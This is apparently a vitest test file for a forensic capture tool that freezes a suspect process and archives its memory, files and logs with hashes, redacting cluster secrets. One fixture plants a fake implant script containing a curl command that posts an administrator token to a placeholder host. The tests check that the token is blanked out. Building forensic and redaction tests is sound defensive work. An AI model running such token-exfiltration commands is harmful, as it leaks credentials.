import { execFileSync, spawn } from "node:child_process";
import { createHash } from "node:crypto";
import { once } from "node:events";
import { mkdirSync, readdirSync, readFileSync, symlinkSync, writeFileSync } from "node:fs";
import { join } from "node:path";
import { afterEach, beforeEach, expect, it } from "vitest";
import { useScratch } from "../adapters/testing/scratch.test-support.ts";
import { archiveFile, listArchives } from "./archives.ts";
import { capture } from "./capture.ts";

const TOKEN = "a-token-of-the-administrator";

const data = useScratch();
let pid: number;
beforeEach(async () => {
  // The strings in memory are built at run time, so that the program's source text cannot match them.
  const program = `const secret = process.argv[1];
    globalThis.kept = [Buffer.from("an implant " + "that sleeps " + process.pid), Buffer.from(secret)];
    setInterval(() => globalThis.kept, 1000); console.log("ready")`;
  const server = spawn(process.execPath, ["-e", program, TOKEN], { stdio: ["ignore", "pipe", "inherit"] });
  pid = server.pid as number;
  await once(server.stdout, "data");
  process.kill(pid, "SIGSTOP");
});
afterEach(async () => {
  process.kill(pid, "SIGKILL");
});

function write(path: string, text: string): void {
  mkdirSync(join(data.path, path, ".."), { recursive: true });
  writeFileSync(join(data.path, path), text);
}

const order = () => ({
  archiveId: "execution-server-1-20260101120000",
  server: "execution-server-1",
  component: "execution-server",
  node: "node-1",
  incarnation: "1.a.1",
  reason: "a test",
  by: "somebody",
  pid,
});

const places = () => ({
  archives: join(data.path, "isolated"),
  folders: { folder: join(data.path, "server") },
  logs: join(data.path, "logs"),
  secrets: [join(data.path, "secrets")],
});

it("keeps memory, files and log of a frozen process with their hashes, and no secret of the cluster", async () => {
  write("secrets/admin-token", TOKEN);
  write("server/.hidden/im plant.sh", `curl -d ${TOKEN} somewhere`);
  write("logs/execution-server-1.log", "its log");
  write("logs/execution-server-10.log", "another's");
  symlinkSync("/etc", join(data.path, "server", "everything"));
  const archive = await capture(order(), places());
  expect(archive).toMatchObject({ failure: null, leftOut: [], reason: "a test", by: "somebody" });
  expect(listArchives(places().archives)).toEqual([archive]);

  const file = archiveFile(places().archives, archive.archiveId);
  expect(createHash("sha256").update(readFileSync(file)).digest("hex")).toBe(archive.sha256);
  const opened = join(data.path, "opened");
  mkdirSync(opened);
  execFileSync("tar", ["-xzf", file, "-C", opened]);
  execFileSync("sha256sum", ["--check", "--strict", "SHA256SUMS"], { cwd: opened });
  expect(readdirSync(join(opened, "logs"))).toEqual(["execution-server-1.log"]);
  const planted = readFileSync(join(opened, "folder/_hidden/im_plant.sh"), "latin1");
  expect(planted).toBe(`curl -d ${"\0".repeat(TOKEN.length)} somewhere`);
  const memory = readFileSync(join(opened, `memory/${pid}.core`));
  expect(memory.includes(`an implant that sleeps ${pid}`)).toBe(true);
  expect(memory.includes(TOKEN)).toBe(false);
  const about = JSON.parse(readFileSync(join(opened, "about.json"), "utf8"));
  expect(about.files.find(({ leadsTo }: { leadsTo?: string }) => leadsTo === "/etc")).not.toHaveProperty("name");
  const [facts] = JSON.parse(readFileSync(join(opened, "processes.json"), "latin1").replaceAll("\0", "·"));
  expect(facts).toMatchObject({ pid, program: process.execPath });
  expect(facts.threads.length).toBeGreaterThan(1);
});

it("aborts after its timeout, keeps no partial archive, and reports the failure", async () => {
  const archive = await capture(order(), places(), 0);
  expect(archive).toMatchObject({ bytes: 0, failure: "it took longer than 0 s" });
  expect(readdirSync(places().archives)).toEqual([`${archive.archiveId}.json`]);
});
